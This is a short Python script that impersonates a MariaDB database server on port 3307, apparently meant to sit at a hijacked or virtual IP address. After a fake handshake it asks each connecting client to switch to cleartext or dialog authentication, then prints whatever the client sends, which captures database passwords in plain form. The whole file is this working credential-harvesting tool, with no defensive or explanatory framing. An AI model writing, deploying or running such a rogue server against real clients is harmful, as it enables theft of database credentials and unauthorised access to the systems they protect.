"""A program that is no server answers at the virtual IP, and asks for the password in clear. As a script, this is that program.

It prints "visited" for each login, and in hexadecimal each packet that follows its request."""
import socket
import struct
import sys

PORT = 3307
NATIVE = b"mysql_native_password\0"
GREETING = b"\n5.5.5-10.11.1-MariaDB\0\1\0\0\0abcdefgh\0\1\202!\2\0\10\0\25" + bytes(10) + b"ijklmnopqrst\0" + NATIVE
REQUESTS = (b"\376mysql_clear_password\0", b"\376dialog\0\5Password: \0")


def send(connection, sequence, body):
    connection.sendall(struct.pack("<I", len(body) | sequence << 24) + body)


def serve():
    with socket.create_server(("", PORT)) as listener:
        for turn in range(sys.maxsize):
            connection, _ = listener.accept()
            with connection:
                try:
                    send(connection, 0, GREETING)
                    if connection.recv(4096):
                        send(connection, 2, REQUESTS[turn % len(REQUESTS)])
                        print("visited", connection.recv(4096).hex(), flush=True)
                except ConnectionError:
                    pass


if __name__ == "__main__":
    serve()
